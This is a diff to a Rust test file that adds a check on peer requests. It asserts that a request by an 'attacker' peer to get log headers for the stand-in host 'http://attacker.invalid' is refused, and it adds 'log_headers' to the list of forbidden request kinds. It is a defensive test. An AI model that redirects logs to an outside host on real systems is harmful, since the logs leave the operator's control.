@@ -282,6 +282,9 @@ fn requests(attacker: &Attacker, n1: &Node<'_>, public_key: &Value, layer: &str)
         "task_seconds": 1, "cpu_core_hours": hours, "memory_gib_hours": hours,
     });
     assert!(attacker.insist(&json!({"store_daily_sums": [sum]}))["refused"].is_object());
+    // A worker forwards its own logs, but gets headers only for the receiver that the cell has configured.
+    let headers = json!({"log_headers": {"url": "http://attacker.invalid", "recipient": RECIPIENT}});
+    assert_eq!(attacker.insist(&headers)["refused"]["code"], "not_found");
 
     // The error of an unknown kind lists all kinds. A worker writes only to the copy of its own history, and its own standby report.
     let all = serde_json::from_value::<PeerRequest>(json!("none")).unwrap_err().to_string();
@@ -294,6 +297,7 @@ fn requests(attacker: &Attacker, n1: &Node<'_>, public_key: &Value, layer: &str)
         "store_daily_sums",
         "store_history",
         "keep_report",
+        "log_headers",
     ]);
     tried.extend(forbidden.iter().filter_map(|request| {
         request.as_str().or_else(|| Some(request.as_object()?.keys().next()?.as_str()))
